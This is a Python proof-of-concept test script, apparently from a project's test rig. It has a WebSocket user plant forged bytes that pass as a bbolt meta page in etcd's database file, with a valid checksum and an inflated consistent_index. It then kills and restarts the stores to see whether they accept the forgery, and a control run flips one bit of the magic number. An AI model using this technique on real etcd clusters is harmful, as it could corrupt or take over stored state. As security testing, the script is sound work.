"""One user's mail passes for a meta page of etcd's database. Usage: forged.py one|two|three [--control]
The user has one good credential and a WebSocket. It repeats one summary, whose bytes it may choose. The three stores are then killed and started.
--control: the same traffic, with one bit of the magic number changed."""
from rig import *
import struct
UPGRADE = b"GET / HTTP/1.1\r\nHost: x\r\nUpgrade: websocket\r\nConnection: Upgrade\r\nSec-WebSocket-Version: 13\r\nSec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==\r\n\r\n"
RUNS, PAGE = 215, 65536
def frame(m):
    d = (m if isinstance(m, str) else json.dumps(m)).encode()
    return b"\x81" + (bytes([0x80 | len(d)]) if len(d) < 126 else struct.pack("!BH", 0xFE, len(d))) + bytes(4) + d
class WebFleet(Fleet):
    def run(self, *words):
        if words[0] == "fleet":
            words[1].write_text(re.sub(r"(?m)^(\S+) london$", r"\1 london tcp=8443 web=ws://\1:8443", words[1].read_text()))
        return super().run(*words)
class Page:
    def __init__(self, f):
        self.s = socket.create_connection((f.address[f.relays[0]], 8443)); self.s.sendall(UPGRADE); self.s.recv(1024); self.s.settimeout(1)
        self.s.sendall(frame(json.loads(f.mint()[0].read_text())["token"]) + frame({"type": "status", "stand_by": False}))
    def put(self, number, body, **more):
        for _ in range(8):
            self.s.sendall(frame({"type": "put", "attempt": 0, "state": 1, "number": number, "body": base64.b64encode(body).decode(), **more})); got = b""
            with contextlib.suppress(TimeoutError):
                while b'"stored"' not in got: got += need(self.s.recv(65536), "socket closed"); need(b"rejected" not in got, got)
                return time.sleep(0.028)
        raise SetUp("not stored")
def forgery():
    leaf = lambda number, over, key, value: struct.pack("<QHHI4I", number, 2, 1, over, 0, 16, len(key), len(value)) + key + value
    root = PAGE + 80  # Pages of one byte, so that this is an offset.
    meta = struct.pack("<4I5Q", 0xED0CDAED ^ CONTROL, 2, 1, 0, root, 0, 0, 0, 2**63); h = 0xCBF29CE484222325
    for byte in meta: h = (h ^ byte) * 0x100000001B3 % 2**64
    return meta + struct.pack("<Q", h) + leaf(root, 200, b"meta", bytes(16) + leaf(0, 0, b"consistent_index", struct.pack(">Q", 10**12)))
def db(f, it): return (f.data(it) / "member/snap/db").read_bytes()
def story(count):
    with WebFleet() as f:
        f.start_all(); mail = leave_mail(f); page = Page(f)
        for n in range(RUNS): page.put(2**62 + 2 * n, b"x")
        number = 2**62 + 2 * RUNS - 1
        body = (bytes(117) + forgery()).ljust(535, b".")
        hit = lambda: [[p for p in (4, 16) if db(f, it)[p * 4096 + 16:][:64] == forgery()[:64]] for it in f.stores]  # Only looks.
        # The power cut comes at a moment when so many stores have the user's bytes at 64 KiB. That is common, and the user can't see it.
        for n in range(2500):
            page.put(number, body, is_summary=True)
            if sum(16 in it for it in hit()) >= count:
                [f.signal(it, signal.SIGSTOP) for it in f.stores]; time.sleep(0.05)
                if sum(16 in it for it in hit()) >= count: break
                [f.signal(it, signal.SIGCONT) for it in f.stores]
        else: raise SetUp("the page was not reached")
        f.kill(*f.stores); page.s.close(); say("puts:", n + 1, "forged pages at the power cut:", hit()); f.start(*f.stores); is_up = f.serving(None, 30)
        for it in f.stores: say(it, ((f.report(it) or {}).get("phase")), *[l[11:200] for l in f.log(it).splitlines() if re.match(r"\d{4}-.*(WARN|INFO)", l)][-4:], sep="\n    ")
        got = collect(f, *mail, 8); aside = [str(it.relative_to(f.out)) for it in f.out.glob("*/data/aside/*")]
        return not is_up or aside or got != (3, [], True), f"the cell serves: {bool(is_up)}; another call's messages, errors, settled: {got}; aside: {aside}"
main({"one": lambda: story(1), "two": lambda: story(2), "three": lambda: story(3)})
